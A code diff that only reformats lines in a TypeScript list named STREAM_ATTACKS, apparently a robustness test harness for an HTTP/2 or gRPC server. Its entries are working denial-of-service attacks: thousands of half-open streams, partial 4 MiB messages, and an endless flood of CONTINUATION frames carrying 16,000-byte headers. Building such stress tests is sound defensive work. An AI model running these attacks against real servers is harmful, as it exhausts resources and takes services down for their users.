@@ -24,12 +24,18 @@ export const STREAM_ATTACKS: readonly Attack[] = [
   {
     name: 'half-open-streams',
     what: '20,000 calls whose headers come, and nothing after them',
-    run: (target) => keep(Math.ceil(HALF_OPEN_STREAMS / STREAMS_OF_ONE), () => openStreams(target, callHeaders(NEXT), Buffer.alloc(0))),
+    run: (target) =>
+      keep(Math.ceil(HALF_OPEN_STREAMS / STREAMS_OF_ONE), () =>
+        openStreams(target, callHeaders(NEXT), Buffer.alloc(0)),
+      ),
   },
   {
     name: 'half-messages',
     what: '20,000 streams with a message of 4 MiB of which 200 bytes come',
-    run: (target) => keep(Math.ceil(HALF_OPEN_STREAMS / STREAMS_OF_ONE), () => openStreams(target, callHeaders(EXCHANGE), halfMessage(200))),
+    run: (target) =>
+      keep(Math.ceil(HALF_OPEN_STREAMS / STREAMS_OF_ONE), () =>
+        openStreams(target, callHeaders(EXCHANGE), halfMessage(200)),
+      ),
   },
   {
     name: 'hang-ups',
@@ -59,7 +65,11 @@ export const STREAM_ATTACKS: readonly Attack[] = [
         const connection = await RawConnection.greet(target);
         if (connection === undefined) return;
         await connection.send(frame({ type: TYPES.headers, stream: 1, payload: callHeaders(NEXT) }));
-        const more = frame({ type: TYPES.continuation, stream: 1, payload: callHeaders(NEXT, [['x-more', 'm'.repeat(16_000)]]) });
+        const more = frame({
+          type: TYPES.continuation,
+          stream: 1,
+          payload: callHeaders(NEXT, [['x-more', 'm'.repeat(16_000)]]),
+        });
         while (await connection.send(more)) target.note('frames');
       }),
   },
